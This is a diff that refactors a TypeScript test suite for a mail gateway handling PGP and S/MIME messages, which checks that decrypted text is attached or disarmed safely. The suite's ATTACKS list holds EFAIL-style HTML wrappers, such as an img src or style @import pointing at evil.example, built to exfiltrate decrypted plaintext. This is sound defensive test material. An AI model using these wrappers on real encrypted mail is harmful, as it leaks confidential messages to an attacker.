@@ -25,7 +25,7 @@ import {
 } from './opening-stage.ts';
 
 const SECRET = 'We offer 4711 €';
-const INERT = 'application/x-octet-stream';
+const INERT_TYPE = 'application/x-octet-stream';
 
 let stage: OpeningStage;
 before(async () => {
@@ -45,10 +45,10 @@ const alternative = (...parts: string[]): string => multipart('multipart/alterna
 const BANNER = html('<p style="color:red">External sender <a href="https://it.example/">Help</a></p>');
 const LOGO = base64Part('image/png', Buffer.from('PNG'), 'Content-ID: <logo@x>\r\n');
 
-const pgp = (content: string, signer?: string): Buffer =>
+const encryptPgp = (content: string, signer?: string): Buffer =>
   stage.gpg(['--armor', '--encrypt', ...(signer ? ['--sign', '--local-user', signer] : [])], content);
-const armour = (signer?: string): string => pgp(SECRET, signer).toString();
-const smime = (entity: string, signer?: string, cipher = '-aes-256-gcm'): string =>
+const armouredSecret = (signer?: string): string => encryptPgp(SECRET, signer).toString();
+const encryptSmime = (entity: string, signer?: string, cipher = '-aes-256-gcm'): string =>
   pkcs7(stage.cmsEncrypt(signer ? pkcs7(stage.cmsSign(entity, undefined, signer)) : entity, [cipher]));
 const asGmail = (block: string): string =>
   `<div dir="ltr">${block.replace(/\w{30}/g, '$&<wbr>').replaceAll('\n', '<br>')}</div>`;
@@ -62,10 +62,10 @@ const getVisibleText = ({ parts }: ReadMail): string =>
     .join('\n');
 
 function assertAttached(mail: ReadMail, name = 'decrypted-message.txt'): void {
-  const holders = mail.parts.filter((part) => part.text.includes(SECRET));
+  const partsWithSecret = mail.parts.filter((part) => part.text.includes(SECRET));
   assert.deepEqual(
-    holders.map((part) => [part.type, part.name]),
-    [[INERT, name]],
+    partsWithSecret.map((part) => [part.type, part.name]),
+    [[INERT_TYPE, name]],
     mail.report,
   );
   assert.match(mail.statusLine, /encryption=opened;.*converted=attached/);
@@ -74,33 +74,36 @@ function assertAttached(mail: ReadMail, name = 'decrypted-message.txt'): void {
 
 const FORMS: Readonly<Record<string, (signer?: string) => string>> = {
   'inline PGP above a link': (signer) => {
-    const block = armour(signer);
+    const block = armouredSecret(signer);
     return alternative(
       text(`${block}\nExternal sender`),
       html(`${asGmail(block)}<a href="https://it.example/">External sender</a>`),
     );
   },
   'inline PGP above a logo, with a file': (signer) => {
-    const block = armour(signer);
+    const block = armouredSecret(signer);
     const body = alternative(text(block), html(`${asGmail(block)}External sender<img src="cid:logo@x">`));
     return multipartMixed(
       multipartRelated(body, LOGO),
       base64Part('application/pdf; name=terms.pdf', Buffer.from('%PDF')),
     );
   },
-  'inline PGP in HTML only': (signer) => html(`<p>External sender</p>${asGmail(armour(signer))}`),
-  'inline PGP amid plain text': (signer) => text(`External sender\n\n${armour(signer)}\nRegards`),
-  'PGP/MIME below a banner': (signer) => multipartMixed(BANNER, pgpEncrypted(pgp(text(SECRET), signer))),
+  'inline PGP in HTML only': (signer) => html(`<p>External sender</p>${asGmail(armouredSecret(signer))}`),
+  'inline PGP amid plain text': (signer) => text(`External sender\n\n${armouredSecret(signer)}\nRegards`),
+  'PGP/MIME below a banner': (signer) =>
+    multipartMixed(BANNER, pgpEncrypted(encryptPgp(text(SECRET), signer))),
   'PGP/MIME after Exchange': (signer) =>
     multipartMixed(
       alternative(text('External sender'), BANNER),
       text('Version: 1', 'application/pgp-encrypted'),
-      base64Part('application/octet-stream; name=encrypted.asc', pgp(text(SECRET), signer)),
+      base64Part('application/octet-stream; name=encrypted.asc', encryptPgp(text(SECRET), signer)),
     ),
   'S/MIME above a list footer': (signer) =>
-    multipartMixed(smime(text(SECRET), signer), text('External sender')),
+    multipartMixed(encryptSmime(text(SECRET), signer), text('External sender')),
   'S/MIME with CBC, nested': (signer) =>
-    multipartMixed(multipartRelated(alternative(BANNER, smime(text(SECRET), signer, '-aes256')), LOGO)),
+    multipartMixed(
+      multipartRelated(alternative(BANNER, encryptSmime(text(SECRET), signer, '-aes256')), LOGO),
+    ),
 };
 
 describe('content that is encrypted beside other content', () => {
@@ -128,42 +131,47 @@ describe('content that is encrypted beside other content', () => {
 
   it('is attached if someone else signed it, the signature is outside, or replies go elsewhere', async () => {
     const wrapInSignature = (entity: string): string => pkcs7(stage.cmsSign(entity));
-    assertAttached(await read(multipartMixed(BANNER, smime(text(SECRET), dora))));
-    assertAttached(await read(text(`Hello\n${armour(dora)}`)));
-    assertAttached(await read(multipartMixed(BANNER, wrapInSignature(smime(text(SECRET))))));
-    assertAttached(await read(wrapInSignature(text(`Hello\n${armour()}`))));
-    assertAttached(await read(smime(text(`Hello\n${armour()}`), bob)));
-    assertAttached(await read(text(`Hello\n${armour(bob)}`), `From: ${bob}\r\nReply-To: ${dora}`));
-    const own = await read(text(`Hello\n${armour(bob)}`), `From: ${bob}\r\nReply-To: Bob <${bob}>`);
-    assert.match(getVisibleText(own), /4711/);
+    assertAttached(await read(multipartMixed(BANNER, encryptSmime(text(SECRET), dora))));
+    assertAttached(await read(text(`Hello\n${armouredSecret(dora)}`)));
+    assertAttached(await read(multipartMixed(BANNER, wrapInSignature(encryptSmime(text(SECRET))))));
+    assertAttached(await read(wrapInSignature(text(`Hello\n${armouredSecret()}`))));
+    assertAttached(await read(encryptSmime(text(`Hello\n${armouredSecret()}`), bob)));
+    assertAttached(await read(text(`Hello\n${armouredSecret(bob)}`), `From: ${bob}\r\nReply-To: ${dora}`));
+    const withOwnReplyTo = await read(
+      text(`Hello\n${armouredSecret(bob)}`),
+      `From: ${bob}\r\nReply-To: Bob <${bob}>`,
+    );
+    assert.match(getVisibleText(withOwnReplyTo), /4711/);
   });
 
   it('is attached whichever field sends replies elsewhere', async () => {
-    const body = `Hello\n${armour(bob)}`;
+    const body = `Hello\n${armouredSecret(bob)}`;
     for (const fields of [
       `Mail-Reply-To: ${dora}`,
       `Reply-To:\r\nReply-To: ${dora}`,
       `Reply-To: ${bob}\r\nReply-To: <${dora}`,
     ])
       assertAttached(await read(text(body), `From: ${bob}\r\n${fields}`));
-    assertAttached(await read(smime(`Reply-To: ${dora}\r\n${text(body, 'text/plain; hp=cipher')}`)));
+    assertAttached(await read(encryptSmime(`Reply-To: ${dora}\r\n${text(body, 'text/plain; hp=cipher')}`)));
   });
 
-  it('is shown unsigned only if all that is beside it is encrypted files', async () => {
-    const file = base64Part('application/octet-stream; name=offer.txt.pgp', pgp('Please reply'));
-    const mail = await read(multipartMixed(text(armour()), file));
+  it('is shown without a signature only if everything beside it is an encrypted file', async () => {
+    const file = base64Part('application/octet-stream; name=offer.txt.pgp', encryptPgp('Please reply'));
+    const mail = await read(multipartMixed(text(armouredSecret()), file));
     assert.deepEqual(mail.parts, [
       { type: 'text/plain', name: '', text: SECRET },
-      { type: INERT, name: 'offer.txt', text: 'Please reply' },
+      { type: INERT_TYPE, name: 'offer.txt', text: 'Please reply' },
     ]);
     assert.doesNotMatch(mail.statusLine, /converted=/);
-    for (const other of [LOGO, text('Please reply'), text(pgp('Please reply').toString())])
-      assertAttached(await read(multipartMixed(text(armour()), file, other)));
-    assertAttached(await read(multipartMixed(BANNER, smime(multipartMixed(text(armour()), file), bob))));
+    for (const other of [LOGO, text('Please reply'), text(encryptPgp('Please reply').toString())])
+      assertAttached(await read(multipartMixed(text(armouredSecret()), file, other)));
+    assertAttached(
+      await read(multipartMixed(BANNER, encryptSmime(multipartMixed(text(armouredSecret()), file), bob))),
+    );
   });
 
   it('is cut out of HTML exactly, even if it is written as references', async () => {
-    const block = armour().trim().replaceAll('\n', '&#10;').replaceAll('-', '&#45;');
+    const block = armouredSecret().trim().replaceAll('\n', '&#10;').replaceAll('-', '&#45;');
     const mail = await read(html(`<pre>Hello&#10;${block}&#10;Regards</pre>`));
     assertAttached(mail);
     assert.match(getVisibleText(mail), /Hello&#10;\[encrypted text moved by the mail gateway\]&#10;Regards/);
@@ -171,7 +179,7 @@ describe('content that is encrypted beside other content', () => {
 
   it('does not remove text that stands between stray armour lines', async () => {
     const note = 'Sorry, that was cut off.';
-    const block = armour(bob);
+    const block = armouredSecret(bob);
     for (const content of [
       block.replace('\n', `\n${note}\n`),
       block.replace('-----END', `> -----END PGP MESSAGE-----\n${note}\n-----END`),
@@ -180,15 +188,15 @@ describe('content that is encrypted beside other content', () => {
   });
 
   it('is attached beside a ciphertext that the sender did sign', async () => {
-    const mail = await read(text(`${pgp('Please reply', bob)}${armour()}`));
+    const mail = await read(text(`${encryptPgp('Please reply', bob)}${armouredSecret()}`));
     assertAttached(mail, 'decrypted-message-2.txt');
     assert.match(getVisibleText(mail), /^Please reply/);
   });
 
   it('is announced at the top of the body, in the language of the reader', async () => {
     for (const entity of [
-      multipartMixed(BANNER, smime(text(SECRET))),
-      multipartMixed(smime(text(SECRET)), smime(text('two'))),
+      multipartMixed(BANNER, encryptSmime(text(SECRET))),
+      multipartMixed(encryptSmime(text(SECRET)), encryptSmime(text('two'))),
     ]) {
       const { octets, entity: root } = withConversionNotice((await read(entity)).version, 'de');
       const [body = assert.fail()] = findOpeningTexts(octets, root);
@@ -205,7 +213,7 @@ describe('content that is encrypted beside other content', () => {
       const [body = assert.fail()] = findOpeningTexts(octets, root);
       return decodeTextPart(octets, body) ?? '';
     };
-    const signed = multipartMixed(BANNER, smime(text(SECRET), bob));
+    const signed = multipartMixed(BANNER, encryptSmime(text(SECRET), bob));
     const mail = await read(signed);
     assert.equal((await openingText(signed)).trim(), SECRET);
     assert.match(
@@ -215,8 +223,15 @@ describe('content that is encrypted beside other content', () => {
     assert.match(mail.statusLine, /converted=disarmed/);
     assert.match(mail.report, /around the encrypted text/);
     assert.doesNotMatch(mail.report, /altered in transit/);
-    assert.match(await openingText(multipartMixed(BANNER, smime(text(SECRET)))), /around the encrypted text/);
-    const unauthenticated = smime(html('<a href="https://partner.example/">Offer</a>'), undefined, '-aes256');
+    assert.match(
+      await openingText(multipartMixed(BANNER, encryptSmime(text(SECRET)))),
+      /around the encrypted text/,
+    );
+    const unauthenticated = encryptSmime(
+      html('<a href="https://partner.example/">Offer</a>'),
+      undefined,
+      '-aes256',
+    );
     assert.match(await openingText(multipartMixed(BANNER, unauthenticated)), /altered in transit/);
   });
 
@@ -227,11 +242,11 @@ describe('content that is encrypted beside other content', () => {
       base64Part('text/csv; name=b.csv', Buffer.from('1;2')),
     ];
     const content = `Subject: Merger\r\n${multipartMixed(alternative(text(SECRET), page), ...files)}`;
-    const around = [
+    const surroundingParts = [
       multipartRelated(html('<img src="cid:logo@x">'), LOGO),
       base64Part('application/pdf; name=bill.pdf', Buffer.from('x')),
     ];
-    const mail = await read(multipartMixed(...around, smime(content)));
+    const mail = await read(multipartMixed(...surroundingParts, encryptSmime(content)));
     assert.equal(String(mail.files['decrypted-message.txt']), `\ufeffMerger\r\n\r\n${SECRET}`);
     assert.match(
       String(mail.files['decrypted-message.html']),
@@ -241,26 +256,28 @@ describe('content that is encrypted beside other content', () => {
       mail.parts.slice(-2).map(({ name, type }) => [name, type]),
       [
         ['a.pdf', 'application/pdf'],
-        ['b.csv', INERT],
+        ['b.csv', INERT_TYPE],
       ],
     );
     assert.match(mail.report, /attached: decrypted-message\.txt, decrypted-message\.html, a\.pdf, b\.csv\./);
     assert.match(getVisibleText(mail), /<img src="cid:logo@x">/);
-    const signed = getVisibleText(await read(multipartMixed(...around, smime(content, bob))));
+    const signed = getVisibleText(
+      await read(multipartMixed(...surroundingParts, encryptSmime(content, bob))),
+    );
     assert.match(signed, /^Merger\s+We offer.*<a href.*were not part of it: .*bill\.pdf/s);
   });
 
   it('keeps its hidden subject even if it has no text', async () => {
     const content = `Subject: Merger\r\n${base64Part('application/pdf; name=a.pdf', Buffer.from('%PDF'))}`;
-    const { files } = await read(multipartMixed(BANNER, smime(content)));
+    const { files } = await read(multipartMixed(BANNER, encryptSmime(content)));
     assert.equal(String(files['decrypted-message.txt']), 'Merger');
     assert.equal(String(files['a.pdf']), '%PDF');
-    assert.match(getVisibleText(await read(multipartMixed(BANNER, smime(content, bob)))), /^Merger/);
+    assert.match(getVisibleText(await read(multipartMixed(BANNER, encryptSmime(content, bob)))), /^Merger/);
   });
 
   it('loses no part that follows a premature close delimiter', async () => {
     const content = `Content-Type: multipart/mixed; boundary=x\r\n\r\n--x\r\n${text('one')}\r\n--x--\r\n--x\r\n${text('two')}\r\n--x--\r\n`;
-    const { files } = await read(multipartMixed(text('footer'), smime(content)));
+    const { files } = await read(multipartMixed(text('footer'), encryptSmime(content)));
     assert.deepEqual(Object.values(files).map(String), ['one', 'two']);
   });
 
@@ -274,8 +291,8 @@ describe('content that is encrypted beside other content', () => {
 
   it('shares one limit between all levels of nesting', async () => {
     const nest = (entity: string): string =>
-      pgpEncrypted(pgp(multipartMixed(...Array<string>(6).fill(entity))));
-    const { verdict } = (await read(nest(nest(nest(pgpEncrypted(pgp(text(SECRET)))))))).version;
+      pgpEncrypted(encryptPgp(multipartMixed(...Array<string>(6).fill(entity))));
+    const { verdict } = (await read(nest(nest(nest(pgpEncrypted(encryptPgp(text(SECRET)))))))).version;
     assert.equal(verdict.layers.length, 61);
     assert.equal(verdict.encryption, 'not-opened');
   });
@@ -285,7 +302,7 @@ describe('content that is encrypted beside other content', () => {
       ['--armor', '--symmetric', '--passphrase', 'x', '--pinentry-mode', 'loopback'],
       'x',
     );
-    const mail = await read(text(`${armour()}Alice wrote:\n${foreign}`));
+    const mail = await read(text(`${armouredSecret()}Alice wrote:\n${foreign}`));
     assert.match(String(mail.files['decrypted-message.txt']), /4711/);
     assert.equal(getVisibleText(mail).match(/BEGIN PGP/g)?.length, 1);
     assert.equal(mail.subject, '[a part could not be decrypted] plans');
@@ -294,7 +311,7 @@ describe('content that is encrypted beside other content', () => {
 
 describe('armour that a reply quotes in a blockquote', () => {
   const withQuotation = (reply: string, markup: string): string => {
-    const earlier = pgp('Earlier text').toString();
+    const earlier = encryptPgp('Earlier text').toString();
     return alternative(
       text(`${reply}\nAlice wrote:\n${earlier.replace(/^/gm, '> ')}`),
       html(`${markup}<div>Alice wrote:</div><blockquote>${asGmail(earlier)}</blockquote>`),
@@ -302,7 +319,7 @@ describe('armour that a reply quotes in a blockquote', () => {
   };
 
   it('stays encrypted below an encrypted reply', async () => {
-    const reply = armour(bob);
+    const reply = armouredSecret(bob);
     const mail = await read(withQuotation(reply, asGmail(reply)));
     assert.ok(getVisibleText(mail).includes(SECRET));
     assert.ok(mail.parts.every((part) => !part.text.includes('Earlier text')));
@@ -317,7 +334,9 @@ describe('armour that a reply quotes in a blockquote', () => {
 
   it('does not hide a reply below it', async () => {
     const mail = await read(
-      html(`<blockquote>${asGmail(pgp('Earlier text').toString())}</blockquote>${asGmail(armour(bob))}`),
+      html(
+        `<blockquote>${asGmail(encryptPgp('Earlier text').toString())}</blockquote>${asGmail(armouredSecret(bob))}`,
+      ),
     );
     assert.ok(getVisibleText(mail).includes(SECRET));
     assert.doesNotMatch(mail.statusLine, /converted=attached|signature=valid/);
@@ -358,7 +377,7 @@ describe('armour that is the only visible content', () => {
   };
   for (const [name, layOut] of Object.entries(layouts)) {
     it(`is a wholly encrypted message: ${name}`, async () => {
-      const mail = await read(layOut(armour(bob)));
+      const mail = await read(layOut(armouredSecret(bob)));
       assert.deepEqual(mail.parts, [{ type: 'text/plain', name: '', text: SECRET }], mail.report);
       assert.equal(mail.status, 'decrypted-verified');
     });
@@ -366,7 +385,8 @@ describe('armour that is the only visible content', () => {
 });
 
 describe('HTML around the ciphertext', () => {
-  const ACTIVE = /<(?:img|style|form|base|link|textarea|iframe|script|a|!--)\b|url\(|position:|display:/i;
+  const ACTIVE_CONTENT =
+    /<(?:img|style|form|base|link|textarea|iframe|script|a|!--)\b|url\(|position:|display:/i;
   const ATTACKS = [
     ['<img src="http://evil.example/', '">'],
     ['<style>@import "http://evil.example/', '";</style>'],
@@ -384,8 +404,8 @@ describe('HTML around the ciphertext', () => {
 
   it('can neither load, enclose, hide nor refer to the plaintext', async () => {
     for (const signer of [undefined, bob]) {
-      const part = `Content-ID: <secret@x>\r\nContent-Location: secret\r\n${smime(text(SECRET), signer)}`;
-      const block = asGmail(armour(signer));
+      const part = `Content-ID: <secret@x>\r\nContent-Location: secret\r\n${encryptSmime(text(SECRET), signer)}`;
+      const block = asGmail(armouredSecret(signer));
       for (const [open, close] of ATTACKS) {
         const messages = [multipartMixed, multipartRelated, alternative].map((join) =>
           join(html(open), part, html(close)),
@@ -394,7 +414,7 @@ describe('HTML around the ciphertext', () => {
           const mail = await read(entity);
           if (signer) assert.ok(getVisibleText(mail).startsWith(SECRET), entity);
           else assertAttached(mail);
-          assert.doesNotMatch(getVisibleText(mail), ACTIVE);
+          assert.doesNotMatch(getVisibleText(mail), ACTIVE_CONTENT);
           for (const { header } of walkEntities(mail.version.entity))
             assert.equal(firstValue(header, 'content-id') ?? firstValue(header, 'content-location'), null);
         }
@@ -402,13 +422,13 @@ describe('HTML around the ciphertext', () => {
     }
   });
 
-  it('does not get armour in an attribute decrypted', async () => {
-    const mail = await read(html(`<img src="http://evil.example/\n${armour()}">`));
+  it('does not cause armour in an attribute to be decrypted', async () => {
+    const mail = await read(html(`<img src="http://evil.example/\n${armouredSecret()}">`));
     assert.equal(mail.status, 'not-opened');
     assert.equal(mail.version.isUnwrapped, false);
   });
 
-  it('that cannot be disarmed keeps even signed plaintext out of the body', async () => {
+  it('keeps even signed plaintext out of the body if it cannot be disarmed', async () => {
     const beacon = html(ATTACKS[0][0]);
     const neighbours = [
       clearSigned(beacon, stage.cmsSign(beacon, [])),
@@ -419,28 +439,30 @@ describe('HTML around the ciphertext', () => {
       base64Part('application/ms-tnef; name=winmail.dat', simpleTnef('hello', [])),
     ];
     for (const neighbour of neighbours) {
-      const { parts } = await read(multipartMixed(neighbour, smime(text(SECRET), bob)));
-      const holders = parts.filter((part) => part.text.includes(SECRET));
+      const { parts } = await read(multipartMixed(neighbour, encryptSmime(text(SECRET), bob)));
+      const partsWithSecret = parts.filter((part) => part.text.includes(SECRET));
       assert.deepEqual(
-        holders.map(({ type }) => type),
-        [INERT],
+        partsWithSecret.map(({ type }) => type),
+        [INERT_TYPE],
         neighbour,
       );
     }
   });
 
   it('does not reach plaintext that is nested in a signed part', async () => {
-    const message = text(`From: ${bob}\r\n${smime(text(SECRET))}`, 'message/rfc822');
+    const message = text(`From: ${bob}\r\n${encryptSmime(text(SECRET))}`, 'message/rfc822');
     assertAttached(
       await read(multipartMixed(BANNER, pkcs7(stage.cmsSign(message)))),
       'decrypted-message.eml',
     );
-    assertAttached(await read(multipartMixed(BANNER, pkcs7(stage.cmsSign(text(`Hello\n${armour(bob)}`))))));
+    assertAttached(
+      await read(multipartMixed(BANNER, pkcs7(stage.cmsSign(text(`Hello\n${armouredSecret(bob)}`))))),
+    );
   });
 
   it('is disarmed in attached plaintext that may have been altered', async () => {
     const page = html('<a href="http://evil.example/">Offer</a>');
-    const mail = await read(multipartMixed(text('footer'), smime(page, undefined, '-aes256')));
+    const mail = await read(multipartMixed(text('footer'), encryptSmime(page, undefined, '-aes256')));
     assert.match(String(mail.files['decrypted-message.html']), /Offer.*evil\[\.\]example/);
     assert.doesNotMatch(String(mail.files['decrypted-message.html']), /<a /);
   });
@@ -456,9 +478,9 @@ describe('HTML around the ciphertext', () => {
 it('a file that a client would show or quote under its name gets a type that prevents this', async () => {
   for (const name of ['a.txt', 'a.html', 'a.png', 'a.eml']) {
     const mail = await read(
-      multipartMixed(BANNER, base64Part(`application/octet-stream; name=${name}.pgp`, pgp(SECRET))),
+      multipartMixed(BANNER, base64Part(`application/octet-stream; name=${name}.pgp`, encryptPgp(SECRET))),
     );
-    assert.deepEqual(mail.parts.at(-1), { type: INERT, name, text: SECRET });
+    assert.deepEqual(mail.parts.at(-1), { type: INERT_TYPE, name, text: SECRET });
     assert.match(getVisibleText(mail), /<a href/, 'the body needs no disarming');
   }
   const winmail = stage.gpg(['--encrypt'], simpleTnef('We offer 4711', []));
